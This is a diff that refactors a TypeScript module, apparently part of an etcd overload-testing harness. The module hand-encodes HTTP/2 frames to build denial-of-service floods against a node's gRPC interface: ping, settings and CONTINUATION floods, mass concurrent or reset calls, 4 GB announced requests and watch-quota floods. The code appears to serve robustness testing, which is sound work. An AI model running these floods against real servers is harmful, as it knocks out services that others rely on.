@@ -1,223 +1,309 @@
-// Attacks through HTTP/2 (RFC 9113). They write their frames themselves, because no library misbehaves like
-// this.
+// Attacks on a node's gRPC interface. They encode their HTTP/2 frames (RFC 9113) by hand, because no library
+// would misbehave like this.
 
 import { type EtcdTarget, listEtcdTargets, listLargeEtcdTargets } from './etcd-targets.ts'
 import type { Attack, Round } from './overload.ts'
 
-const types = { data: 0, headers: 1, priority: 2, reset: 3, settings: 4, ping: 6, window: 8, continuation: 9 }
-const flags = { endStream: 1, acknowledges: 1, endHeaders: 4 }
+type HeaderFields = Readonly<Record<string, string>>
 
-const join = (parts: readonly Uint8Array[]): Buffer => Buffer.concat(parts)
-const times = (count: number, make: (place: number) => Buffer): Buffer =>
-  join(Array.from({ length: count }, (_, place) => make(place)))
+const frameTypes = {
+  data: 0,
+  headers: 1,
+  priority: 2,
+  reset: 3,
+  settings: 4,
+  ping: 6,
+  windowUpdate: 8,
+  continuation: 9,
+}
+const frameFlags = { endStream: 1, ack: 1, endHeaders: 4 }
+const initialWindowSizeSetting = 4
+const cancelErrorCode = 8
+const frameBytesMax = 16_384
+const largeWindowBytes = 2 ** 30
 
-function number(value: number, bytes = 4): Buffer {
-  const result = Buffer.alloc(bytes)
-  result.writeUIntBE(value, 0, bytes)
-  return result
+// The node allows 1,000 concurrent calls on a connection only after one of its calls has authenticated.
+const authenticatedCallCount = 990
+const anonymousCallCount = 100
+const floodFrameCount = 20_000
+
+const authenticatePath = '/etcdserverpb.Auth/Authenticate'
+const putPath = '/etcdserverpb.KV/Put'
+const watchPath = '/etcdserverpb.Watch/Watch'
+
+const tokenHeader = { token: 'ann' }
+const paddingHeader = { padding: 'x'.repeat(15_000) }
+const noBytes = Buffer.alloc(0)
+
+const concat = (...parts: Uint8Array[]): Buffer => Buffer.concat(parts)
+const repeat = (count: number, encode: () => Buffer): Buffer =>
+  Buffer.concat(Array.from({ length: count }, encode))
+
+function encodeUint(value: number, byteLength = 4): Buffer {
+  const bytes = Buffer.alloc(byteLength)
+  bytes.writeUIntBE(value, 0, byteLength)
+  return bytes
 }
 
-const frame = (type: keyof typeof types, flag: number, stream: number, content: Uint8Array = join([])) =>
-  join([number(content.length, 3), Buffer.of(types[type], flag), number(stream), content])
+interface FrameFields {
+  readonly flags?: number
 
-/** A string of HPACK (RFC 7541) with at most 16 kB. */
-function literal(text: string): Buffer {
-  const more = text.length - 127
-  return join([
-    more < 0 ? Buffer.of(text.length) : Buffer.of(127, 128 | (more % 128), more >> 7),
-    Buffer.from(text),
-  ])
+  /** Default: 0, which stands for the whole connection. */
+  readonly streamId?: number
+
+  readonly payload?: Uint8Array
 }
 
-const message = (bytes: Uint8Array, length = bytes.length): Buffer =>
-  join([Buffer.of(0), number(length), bytes])
+function encodeFrame(type: keyof typeof frameTypes, fields: FrameFields = {}): Buffer {
+  const { flags = 0, streamId = 0, payload = noBytes } = fields
+  return concat(
+    encodeUint(payload.length, 3),
+    Buffer.of(frameTypes[type], flags),
+    encodeUint(streamId),
+    payload,
+  )
+}
 
-/** The calls of one connection. The first call has the stream 1. */
-class Calls {
-  readonly #headers: Buffer
-  #stream = -1
+/** Encodes a header as an HPACK literal without indexing (RFC 7541, section 6.2.2). */
+function encodeHeader(name: string, value: string): Buffer {
+  return concat(Buffer.of(0), encodeString(name), encodeString(value))
+}
 
-  constructor(path: string, more: Readonly<Record<string, string>>) {
-    const all = { ':method': 'POST', ':scheme': 'http', ':authority': 'localhost', ':path': path }
-    const fields = Object.entries({ ...all, 'content-type': 'application/grpc', ...more })
-    this.#headers = join(fields.flatMap(([name, value]) => [Buffer.of(0), literal(name), literal(value)]))
+/** Encodes an HPACK string of at most 16 kB. */
+function encodeString(text: string): Buffer {
+  // A length that overflows the 7-bit prefix continues in groups of 7 bits (RFC 7541, section 5.1).
+  const excess = text.length - 0x7f
+  const length = excess < 0 ? Buffer.of(text.length) : Buffer.of(0x7f, 0x80 | (excess & 0x7f), excess >> 7)
+  return concat(length, Buffer.from(text))
+}
+
+/** Encodes an uncompressed gRPC message, which may claim to be longer than it is. */
+function encodeMessage(bytes: Uint8Array, declaredLength = bytes.length): Buffer {
+  return concat(Buffer.of(0), encodeUint(declaredLength), bytes)
+}
+
+/**
+ * Encodes successive calls to one method. `send`, `end` and `reset` apply to the call that was opened last.
+ */
+class CallEncoder {
+  readonly #headerBlock: Buffer
+
+  /** A client's streams have odd ids, so the first call advances this to 1. */
+  #streamId = -1
+
+  constructor(path: string, extraHeaders: HeaderFields = {}) {
+    const headers = {
+      ':method': 'POST',
+      ':scheme': 'http',
+      ':authority': 'localhost',
+      ':path': path,
+      'content-type': 'application/grpc',
+      ...extraHeaders,
+    }
+    const fields = Object.entries(headers).map(([name, value]) => encodeHeader(name, value))
+    this.#headerBlock = Buffer.concat(fields)
   }
 
-  skip(): this {
-    this.#stream += 2
-    return this
+  advanceStreamId(): void {
+    this.#streamId += 2
   }
 
   open(): Buffer {
-    return frame('headers', flags.endHeaders, this.skip().#stream, this.#headers)
+    this.advanceStreamId()
+    return encodeFrame('headers', {
+      flags: frameFlags.endHeaders,
+      streamId: this.#streamId,
+      payload: this.#headerBlock,
+    })
   }
 
-  /** Continues the call that was opened last. */
-  send(bytes: Uint8Array, ends = false): Buffer {
-    return frame('data', ends ? flags.endStream : 0, this.#stream, bytes)
+  send(payload: Uint8Array): Buffer {
+    return encodeFrame('data', { streamId: this.#streamId, payload })
   }
 
-  ask({ bytes, takesStream }: EtcdTarget): Buffer {
-    return join([this.open(), this.send(message(bytes), !takesStream)])
+  end(payload: Uint8Array): Buffer {
+    return encodeFrame('data', { flags: frameFlags.endStream, streamId: this.#streamId, payload })
   }
 
   reset(): Buffer {
-    return frame('reset', 0, this.#stream, number(8))
+    return encodeFrame('reset', { streamId: this.#streamId, payload: encodeUint(cancelErrorCode) })
+  }
+
+  /** Opens a call and sends the target's request. */
+  request({ bytes, takesStream }: EtcdTarget): Buffer {
+    const message = encodeMessage(bytes)
+    return concat(this.open(), takesStream ? this.send(message) : this.end(message))
   }
 }
 
-const token = { token: 'ann' }
-const acknowledgement = frame('settings', flags.acknowledges, 0)
-const windowMax = 2 ** 30
+const settingsAck = encodeFrame('settings', { flags: frameFlags.ack })
 
-/** @param windowBytes how much of each answer the node may send */
-const greet = (windowBytes: number): Buffer =>
-  join([
+/** Encodes the start of a connection on which the node may send `windowBytes` of each response. */
+function encodePreface(windowBytes: number): Buffer {
+  const windowSetting = concat(encodeUint(initialWindowSizeSetting, 2), encodeUint(windowBytes))
+  return concat(
     Buffer.from('PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n'),
-    frame('settings', 0, 0, join([number(4, 2), number(windowBytes)])),
-    frame('window', 0, 0, number(windowMax)),
-  ])
-
-const stranger = (...steps: Buffer[]): Buffer[] => [greet(windowMax), acknowledgement, ...steps]
-
-/** Begins with a call that has an identity, after which the node allows a thousand at once. */
-function known(path: string, windowBytes: number, make: (calls: Calls) => Buffer[], more = {}): Buffer[] {
-  const first = new Calls('/etcdserverpb.Maintenance/Defragment', token)
-  return [
-    join([greet(windowBytes), first.open(), first.send(message(join([])), true)]),
-    join([acknowledgement, acknowledgement]),
-    ...make(new Calls(path, { ...token, ...more }).skip()),
-  ]
+    encodeFrame('settings', { payload: windowSetting }),
+    encodeFrame('windowUpdate', { payload: encodeUint(largeWindowBytes) }),
+  )
 }
 
-const http2 = (connections: number, reads: Attack['reads'], steps: readonly Buffer[]): Attack => ({
-  connections,
-  reads,
-  steps,
-  isHttp2: true,
-})
-
-const padding = { padding: 'x'.repeat(15_000) }
-
-/** Attacks on each method. */
-const onMethods: Readonly<Record<string, (target: EtcdTarget) => Attack>> = {
-  unauthenticated(target) {
-    const calls = new Calls(target.grpcPath, {})
-    return http2(80, 'all', stranger(times(100, () => calls.ask(target))))
-  },
-  concurrent: (target) =>
-    http2(
-      10,
-      'all',
-      known(target.grpcPath, windowMax, (calls) => [times(990, () => calls.ask(target))]),
-    ),
-  unread: (target) =>
-    http2(
-      10,
-      'nothing',
-      known(target.grpcPath, 0, (calls) => [times(990, () => calls.ask(target))]),
-    ),
-  reset: (target) =>
-    http2(
-      10,
-      'all',
-      known(target.grpcPath, windowMax, (calls) => [
-        times(990, () => join([calls.ask(target), calls.reset()])),
-      ]),
-    ),
+interface AttackOptions {
+  readonly connections: number
+  readonly reads?: Attack['reads']
 }
 
-/** Sends a request in steps that stay within the node's window. */
-function sendLarge(calls: Calls, { bytes, takesStream }: EtcdTarget): Buffer[] {
-  const [all, steps] = [message(bytes), [calls.open()]]
-  for (let start = 0; start < all.length; start += 32_768) {
-    steps.push(times(2, (half) => calls.send(all.subarray(start + half * 16_384).subarray(0, 16_384))))
-  }
-  return takesStream ? steps : [...steps, calls.send(join([]), true)]
+interface AuthenticatedOptions extends AttackOptions {
+  readonly path: string
+  readonly windowBytes?: number
+  readonly headers?: HeaderFields
 }
 
-function listFloods(): Readonly<Record<string, Attack>> {
-  const open = '/etcdserverpb.Auth/Authenticate'
-  const [put, watch] = ['/etcdserverpb.KV/Put', '/etcdserverpb.Watch/Watch']
-  const flood = (reads: Attack['reads'], bytes: Buffer): Attack => {
-    const steps = stranger(
-      new Calls(open, {}).open(),
-      times(20_000, () => bytes),
-    )
-    return http2(40, reads, steps)
-  }
-  const [padded, plain] = [new Calls(open, padding), new Calls(put, token)]
-  /** A request that creates a watch of the keys from `a` to `b`. */
-  const create = message(Buffer.from('0a060a0161120162', 'hex'))
-  // On 20 connections, two batches already exceed a client's quota of watches.
-  const manyWatches = (calls: Calls) => [
-    calls.open(),
-    ...Array<Buffer>(2).fill(calls.send(times(1_000, () => create))),
-  ]
+/** Creates an attack that sends `steps` right after the handshake. */
+function anonymousAttack({ connections, reads = 'all' }: AttackOptions, steps: readonly Buffer[]): Attack {
   return {
-    pings: flood('all', frame('ping', 0, 0, Buffer.alloc(8))),
-    'unread pings': flood('nothing', frame('ping', 0, 0, Buffer.alloc(8))),
-    settings: flood('all', frame('settings', 0, 0)),
-    priorities: flood('all', frame('priority', 0, 1, Buffer.alloc(5))),
-    'window updates': flood('all', frame('window', 0, 0, number(1))),
-    'empty frames': flood('all', frame('data', 0, 1)),
-    'endless headers': http2(
-      40,
-      'all',
-      stranger(
-        frame('headers', 0, 1),
-        times(20_000, () => frame('continuation', 0, 1)),
-      ),
-    ),
-    'a request in frames of one byte': http2(
-      40,
-      'all',
-      stranger(
-        join([plain.open(), plain.send(message(join([]), 1_000_000))]),
-        times(20_000, () => plain.send(Buffer.of(0))),
-      ),
-    ),
-    'long headers without a token or a request': http2(200, 'all', stranger(times(100, () => padded.open()))),
-    'long headers without a request': http2(
-      20,
-      'all',
-      known(put, 0, (calls) => [times(990, () => calls.open())], padding),
-    ),
-    'calls without a request': http2(
-      100,
-      'all',
-      known(put, 0, (calls) => [times(990, () => calls.open())]),
-    ),
-    'requests of 4 GB': http2(
-      10,
-      'all',
-      known(put, 0, (calls) => [
-        times(990, () => join([calls.open(), calls.send(message(join([]), 2 ** 32 - 1))])),
-      ]),
-    ),
-    'many watches on one stream': http2(20, 'all', known(watch, windowMax, manyWatches)),
-    'many unread watches on one stream': http2(20, 'nothing', known(watch, 0, manyWatches)),
+    connections,
+    reads,
+    steps: [encodePreface(largeWindowBytes), settingsAck, ...steps],
+    isHttp2: true,
   }
 }
 
+/** Creates an attack that first makes one call with a token, which raises the limit on concurrent calls. */
+function authenticatedAttack(
+  options: AuthenticatedOptions,
+  encodeSteps: (calls: CallEncoder) => Buffer[],
+): Attack {
+  const { connections, path, reads = 'all', windowBytes = largeWindowBytes, headers } = options
+
+  const firstCall = new CallEncoder('/etcdserverpb.Maintenance/Defragment', tokenHeader)
+  const opening = concat(encodePreface(windowBytes), firstCall.open(), firstCall.end(encodeMessage(noBytes)))
+
+  // Skip the stream that the first call used.
+  const calls = new CallEncoder(path, { ...tokenHeader, ...headers })
+  calls.advanceStreamId()
+
+  const steps = [opening, concat(settingsAck, settingsAck), ...encodeSteps(calls)]
+  return { connections, reads, steps, isHttp2: true }
+}
+
+/** Creates an attack that opens nearly as many concurrent calls as the node allows. */
+function callFlood(options: AuthenticatedOptions, encodeCall: (calls: CallEncoder) => Buffer): Attack {
+  return authenticatedAttack(options, (calls) => [repeat(authenticatedCallCount, () => encodeCall(calls))])
+}
+
+/** Creates an attack that sends `opening`, followed by many copies of `frame`. */
+function frameFlood(opening: Buffer, frame: Buffer, reads: Attack['reads'] = 'all'): Attack {
+  return anonymousAttack({ connections: 40, reads }, [opening, repeat(floodFrameCount, () => frame)])
+}
+
+function listMethodAttacks(target: EtcdTarget): Record<string, Attack> {
+  const anonymousCalls = new CallEncoder(target.grpcPath)
+  const anonymousRequests = repeat(anonymousCallCount, () => anonymousCalls.request(target))
+  const options = { connections: 10, path: target.grpcPath }
+
+  return {
+    unauthenticated: anonymousAttack({ connections: 80 }, [anonymousRequests]),
+    concurrent: callFlood(options, (calls) => calls.request(target)),
+    unread: callFlood({ ...options, reads: 'nothing', windowBytes: 0 }, (calls) => calls.request(target)),
+    reset: callFlood(options, (calls) => concat(calls.request(target), calls.reset())),
+  }
+}
+
+function listFrameFloods(): Record<string, Attack> {
+  const streamId = 1
+  const openCall = new CallEncoder(authenticatePath).open()
+  const ping = encodeFrame('ping', { payload: Buffer.alloc(8) })
+
+  const put = new CallEncoder(putPath, tokenHeader)
+  const startOfLargePut = concat(put.open(), put.send(encodeMessage(noBytes, 1_000_000)))
+
+  return {
+    pings: frameFlood(openCall, ping),
+    'unread pings': frameFlood(openCall, ping, 'nothing'),
+    settings: frameFlood(openCall, encodeFrame('settings')),
+    priorities: frameFlood(openCall, encodeFrame('priority', { streamId, payload: Buffer.alloc(5) })),
+    'window updates': frameFlood(openCall, encodeFrame('windowUpdate', { payload: encodeUint(1) })),
+    'empty frames': frameFlood(openCall, encodeFrame('data', { streamId })),
+    'endless headers': frameFlood(
+      encodeFrame('headers', { streamId }),
+      encodeFrame('continuation', { streamId }),
+    ),
+    'a request in frames of one byte': frameFlood(startOfLargePut, put.send(Buffer.of(0))),
+  }
+}
+
+function listUnfinishedCallFloods(): Record<string, Attack> {
+  const paddedCalls = new CallEncoder(authenticatePath, paddingHeader)
+  const longHeaders = repeat(anonymousCallCount, () => paddedCalls.open())
+
+  const put = { path: putPath, windowBytes: 0 }
+  const openOnly = (calls: CallEncoder) => calls.open()
+  const announce4Gb = (calls: CallEncoder) =>
+    concat(calls.open(), calls.send(encodeMessage(noBytes, 2 ** 32 - 1)))
+
+  return {
+    'long headers without a token or a request': anonymousAttack({ connections: 200 }, [longHeaders]),
+    'long headers without a request': callFlood(
+      { ...put, connections: 20, headers: paddingHeader },
+      openOnly,
+    ),
+    'calls without a request': callFlood({ ...put, connections: 100 }, openOnly),
+    'requests of 4 GB': callFlood({ ...put, connections: 10 }, announce4Gb),
+  }
+}
+
+function listWatchFloods(): Record<string, Attack> {
+  // This request creates a watch on the keys from `a` to `b`.
+  const createWatch = encodeMessage(Buffer.from('0a060a0161120162', 'hex'))
+  const batch = repeat(1_000, () => createWatch)
+
+  // On 20 connections, two batches already exceed a client's quota of watches.
+  const options = { connections: 20, path: watchPath }
+  const encodeSteps = (calls: CallEncoder) => [calls.open(), calls.send(batch), calls.send(batch)]
+
+  return {
+    'many watches on one stream': authenticatedAttack(options, encodeSteps),
+    'many unread watches on one stream': authenticatedAttack(
+      { ...options, reads: 'nothing', windowBytes: 0 },
+      encodeSteps,
+    ),
+  }
+}
+
+/** Splits a call into steps of two frames each, which stay within the node's flow-control window. */
+function encodeLargeCall(calls: CallEncoder, { bytes, takesStream }: EtcdTarget): Buffer[] {
+  const message = encodeMessage(bytes)
+  const frameAt = (offset: number) => calls.send(message.subarray(offset, offset + frameBytesMax))
+
+  const steps = [calls.open()]
+  for (let offset = 0; offset < message.length; offset += 2 * frameBytesMax) {
+    steps.push(concat(frameAt(offset), frameAt(offset + frameBytesMax)))
+  }
+  if (!takesStream) steps.push(calls.end(noBytes))
+  return steps
+}
+
+/** Yields the attacks on each gRPC method, followed by the attacks on HTTP/2 itself. */
 export function* listHttp2Rounds(): Iterable<Round> {
   for (const target of listEtcdTargets()) {
-    for (const [name, make] of Object.entries(onMethods)) {
-      yield { title: `gRPC ${target.title}`, name: `grpc_${name}`, attack: make(target) }
+    for (const [name, attack] of Object.entries(listMethodAttacks(target))) {
+      yield { title: `gRPC ${target.title}`, name: `grpc_${name}`, attack }
     }
   }
-  for (const [title, attack] of Object.entries(listFloods())) {
+
+  const floods = { ...listFrameFloods(), ...listUnfinishedCallFloods(), ...listWatchFloods() }
+  for (const [title, attack] of Object.entries(floods)) {
     yield { title: `HTTP/2 ${title}`, name: 'flood', attack }
   }
 }
 
+/** Yields attacks in which each connection uploads four large requests. */
 export function* listLargeHttp2Rounds(): Iterable<Round> {
   for (const target of listLargeEtcdTargets()) {
-    const repeat = (calls: Calls) => Array.from({ length: 4 }, () => sendLarge(calls, target)).flat()
-    yield {
-      title: `gRPC ${target.title}`,
-      name: 'large',
-      attack: http2(40, 'all', known(target.grpcPath, windowMax, repeat)),
-    }
+    const attack = authenticatedAttack({ connections: 40, path: target.grpcPath }, (calls) =>
+      Array.from({ length: 4 }, () => encodeLargeCall(calls, target)).flat(),
+    )
+    yield { title: `gRPC ${target.title}`, name: 'large', attack }
   }
 }
